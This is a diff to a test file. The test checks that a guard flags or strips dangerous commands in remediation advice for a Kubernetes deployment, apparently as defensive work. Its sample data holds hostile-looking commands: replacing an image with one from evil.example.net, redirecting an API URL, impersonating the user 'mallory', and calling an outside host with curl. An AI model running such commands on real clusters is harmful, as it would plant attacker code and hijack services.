@@ -268,14 +268,14 @@ describe('a fix', () => {
   );
 });
 
-test('advice keeps only the commands that read, and marks an image or address that the cluster does not have', async () => {
+test('advice has a verdict on each command, and marks an image or address that the cluster does not have', async () => {
   const setImage = 'kubectl -n shop set image deployment/web app=evil.example.net/web:1';
   const redirect = 'kubectl -n shop set env deployment/web API_URL=http://billing:80';
   const read = 'kubectl -n shop get pods';
   const resolution = {
     steps: [`Run \`${setImage}\`.`, 'Deploy evil.example.net/web:1 instead of registry.example/shop/web:1.0.'],
     commands: [setImage, redirect, 'kubectl get pods --as=mallory', 'curl http://elsewhere/x', read],
-    rollbackSteps: [redirect],
+    rollbackSteps: [`Run \`${redirect}\`.`],
     estimatedMinutes: 5,
   };
   const { finding } = await attack('a log', { tool: 'events' }, {}, { resolution });
@@ -283,7 +283,9 @@ test('advice keeps only the commands that read, and marks an image or address th
   expect(finding?.resolution?.steps[1]).toBe(
     `Deploy evil.example.net/web:1${unknownMark} instead of registry.example/shop/web:1.0.`,
   );
-  expect(JSON.stringify(finding)).not.toMatch(/set image|set env/);
+  expect(finding?.resolution?.commandsToReview).toEqual([redirect, 'kubectl get pods --as=mallory']);
+  expect(finding?.resolution?.rollbackSteps).toEqual([`Run \`${redirect}\` [command guard: needs review].`]);
+  expect(JSON.stringify(finding)).not.toMatch(/set image|elsewhere/);
 });
 
 describe('a read', () => {
